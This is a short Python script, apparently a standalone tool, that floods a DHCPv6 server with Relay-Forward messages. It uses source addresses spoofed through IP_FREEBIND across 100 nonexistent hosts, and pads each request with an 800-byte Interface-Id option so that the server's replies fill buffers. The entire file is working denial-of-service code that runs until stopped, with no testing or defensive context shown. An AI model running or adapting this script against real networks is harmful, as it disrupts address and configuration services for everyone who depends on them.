"""Relays Information-requests in the name of 100 absent hosts, until it is ended.

Usage: absent6.py SERVER FIRST_HOST LINK_ADDRESS
"""

import ipaddress
import itertools
import socket
import struct
import sys
import time

from dhcp_codec import option6, relay_header6

IP_FREEBIND = 15


def sender(host: ipaddress.IPv6Address) -> socket.socket:
    opened = socket.socket(socket.AF_INET6, socket.SOCK_DGRAM)
    opened.setsockopt(socket.SOL_IP, IP_FREEBIND, 1)
    opened.bind((str(host), 0))
    return opened


server, first, link = map(ipaddress.IPv6Address, sys.argv[1:])
header = relay_header6(str(link))
for number, each in enumerate(itertools.cycle([sender(first + n) for n in range(100)])):
    request = bytes([11, 0, 0, 1]) + option6(1, struct.pack("!HQ", 2, number))
    # The reply repeats the Interface-Id, so few replies fill a buffer.
    each.sendto(header + option6(18, bytes(800)) + option6(9, request), (str(server), 547))
    if number % 5 == 0:
        time.sleep(0.001)
